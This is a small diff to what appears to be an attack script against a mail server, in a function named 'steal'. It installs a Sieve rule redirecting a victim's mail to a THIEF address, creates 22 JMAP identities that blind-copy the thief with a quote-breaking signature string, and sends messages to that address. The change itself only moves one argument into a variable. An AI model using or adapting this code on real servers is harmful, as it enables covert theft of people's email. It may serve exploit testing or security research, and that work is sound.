@@ -121,7 +121,8 @@ def steal(cluster, user):
         sieve.ok(b'PUTSCRIPT "rules" "redirect \\"%s\\";"' % THIEF.encode())
         sieve.ok(b'SETACTIVE "rules"')
     identity = {"email": user, "bcc": [{"email": THIEF}], "textSignature": 'kept ":[{"'}
-    Jmap(node, user).call("Identity/set", create={"reply": {"email": user, "replyTo": [{"email": BOB}]}, **{str(i): identity for i in range(22)}})
+    many = {str(i): identity for i in range(22)}  # more than the command has steps otherwise
+    Jmap(node, user).call("Identity/set", create={"reply": {"email": user, "replyTo": [{"email": BOB}]}, **many})
     client = Submit(node, user)
     for i in range(2):
         client.send(user, [THIEF], message(f"{user.split('@')[0]}-{i}", user, THIEF))
